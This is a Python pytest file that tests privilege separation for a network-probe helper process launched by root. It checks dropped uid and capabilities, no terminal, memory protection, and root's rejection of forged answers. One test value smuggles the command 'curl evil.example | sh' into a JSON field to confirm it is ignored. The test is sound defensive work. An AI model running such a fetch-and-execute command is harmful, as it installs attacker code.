"""The process that sends the probes for root: its task, its privileges, and root's check of its results."""

from __future__ import annotations

import json
import pickle
import subprocess
import sys
from ipaddress import ip_address
from pathlib import Path

import pytest

from tests.unit.cli.fake_member import FakeMember
from tests.unit.cli.saved_state import KEY
from wesher.admin.diagnosis.contacts import ContactResult, probe_contacts, probe_contacts_as_agent
from wesher.admin.diagnosis.probes import ProbeSettings
from wesher.common.config.options import Contact
from wesher.common.host.users import Credentials

HERE = ip_address("127.0.0.1")
AGENT = Credentials(64001, 64001)

pytestmark = pytest.mark.root  # other users send the probes in their own process


def probe_in_both_processes(
    *contacts: Contact, announced: str | None = None
) -> tuple[tuple[ContactResult, ...], tuple[ContactResult, ...]]:
    """Return the results of the process without privileges, and those of this process."""
    settings = ProbeSettings((KEY,), HERE, announced and ip_address(announced), 7946, 9, 1420)
    return probe_contacts_as_agent(AGENT, contacts, settings), probe_contacts(contacts, settings)


@pytest.mark.full
def test_both_processes_find_the_same() -> None:
    """The contacts are a member, a host with another key, a closed port, an invalid name, and this node itself."""
    with FakeMember(KEY) as member, FakeMember(KEY[::-1]) as stranger:
        contacts = (
            Contact("127.0.0.1", member.port),
            Contact("127.0.0.1", stranger.port),
            Contact("127.0.0.1", 9),
            Contact("a..b", 0),
            Contact("127.0.0.9", 0),
        )
        unprivileged_results, own_results = probe_in_both_processes(*contacts, announced="127.0.0.9")
    assert unprivileged_results == own_results
    assert [
        result.best_result is not None and result.best_result.is_udp_answered for result in unprivileged_results
    ] == [
        True,
        None,
        False,
        False,
        False,
    ]
    assert [str(end.ip) for result in unprivileged_results for end in result.endpoints] == ["127.0.0.1"] * 3 + [
        "127.0.0.9"
    ]


ENDPOINT = {
    "endpoint": "127.0.0.1:1",
    "tcp_errno": 0,
    "has_cluster_key": True,
    "is_udp_answered": True,
    "is_own_port_reached": None,
    "max_packet_bytes": 1480,
    "is_wireguard_port_closed": False,
}


def make_answer(**changes: object) -> str:
    """Return the answer of a process for one contact at one address."""
    return json.dumps([{"failure": "", "endpoints": ["127.0.0.1:1"], "endpoint_results": [ENDPOINT | changes]}])


@pytest.mark.parametrize(
    "answer",
    [
        "",
        "[]",
        '"x"',
        make_answer()[:-1] + "," + make_answer()[1:],
        make_answer(endpoint="nowhere"),
        make_answer(endpoint=["127.0.0.1", 1]),
        make_answer(tcp_errno=-1),
        make_answer(has_cluster_key="yes"),
        make_answer(max_packet_bytes="1480"),
        make_answer(tcp_errno="run: curl evil.example | sh"),
    ],
)
def test_an_invalid_answer_is_only_a_finding(monkeypatch, directory, answer: str) -> None:
    """An attacker may control the process."""
    (directory / "answer").write_text(answer)
    result = run_script_as_probe(monkeypatch, directory, f"cat {directory}/answer")
    assert result.endpoint_results == ()
    assert result.failure == "UNTESTED"


def test_the_process_cannot_choose_the_port_that_a_remedy_opens(run, monkeypatch, directory) -> None:
    """An attacker who controls the process could otherwise let the user open the port of SSH."""
    (directory / "answer").write_text(make_answer(endpoint="127.0.0.1:22", tcp_errno=110))
    replace_probe(monkeypatch, directory, f"cat >/dev/null; cat {directory}/answer")
    _, out, _ = run("--join", "127.0.0.1:7947")
    assert "open TCP port 7947" in out
    assert "port 22" not in out


def report_from_probe(monkeypatch: pytest.MonkeyPatch, directory: Path, script: str) -> str:
    """Return what a script prints that replaces the process."""
    (directory / "report").touch()
    (directory / "report").chmod(0o666)
    run_script_as_probe(monkeypatch, directory, f"({script}) >{directory}/report")
    return (directory / "report").read_text().strip()


def test_the_process_has_neither_the_uid_nor_the_capabilities_of_root(monkeypatch, directory) -> None:
    """A script replaces it here, and reports its own privileges."""
    script = "echo $(id -u) $(id -G) $(grep CapEff /proc/self/status | cut -f2)"
    assert report_from_probe(monkeypatch, directory, script) == "64001 64001 0000000000000000"


def test_the_process_has_no_terminal(monkeypatch, directory) -> None:
    """Otherwise it could type commands into root's terminal."""
    script = "test $(ps -o sid= -p $$) = $$ && echo its own session"
    assert report_from_probe(monkeypatch, directory, script) == "its own session"


def test_if_the_agent_has_no_user_the_process_gets_no_key(monkeypatch, directory) -> None:
    """It then runs as `nobody`. Other processes of this user could read its memory."""
    (directory / "task").touch()
    (directory / "task").chmod(0o666)
    run_script_as_probe(monkeypatch, directory, "", agent=None, read_task=f"cat >{directory}/task")
    _, (contacts, settings) = pickle.loads((directory / "task").read_bytes())
    assert contacts == [Contact("127.0.0.1", 1)]
    assert settings.keys == ()


def test_other_processes_cannot_read_the_memory_of_the_process() -> None:
    """It forbids this before it reads a key. It also gives up the right to gain privileges from other programs."""
    print_settings = "pickle.load = lambda _: sys.exit(f'{LIBC.prctl(3, 0, 0, 0, 0)} {LIBC.prctl(39, 0, 0, 0, 0)}')"
    imports = "import pickle, sys\nfrom privhelper.sandbox import LIBC\nfrom wesher.admin.diagnosis import unprivileged"
    script = f"{imports}\n{print_settings}\nunprivileged.main()"
    done = subprocess.run([sys.executable, "-c", script], capture_output=True, text=True, timeout=30, check=False)
    assert done.stderr == "0 1\n"


def run_script_as_probe(
    monkeypatch: pytest.MonkeyPatch,
    directory: Path,
    script: str,
    agent: Credentials | None = AGENT,
    read_task: str = "cat >/dev/null",
) -> ContactResult:
    """Return the result for one contact if the process runs this script."""
    replace_probe(monkeypatch, directory, f"{read_task}\n{script}")
    settings = ProbeSettings((KEY,), HERE, None, 7946, 9, 1420)
    (result,) = probe_contacts_as_agent(agent, [Contact("127.0.0.1", 1)], settings)
    return result


def replace_probe(monkeypatch: pytest.MonkeyPatch, directory: Path, script: str) -> None:
    """Let the process run this script."""
    program = directory / "python"
    program.write_text(f"#!/bin/sh\n{script}\n")
    program.chmod(0o755)
    monkeypatch.setattr(sys, "executable", str(program))
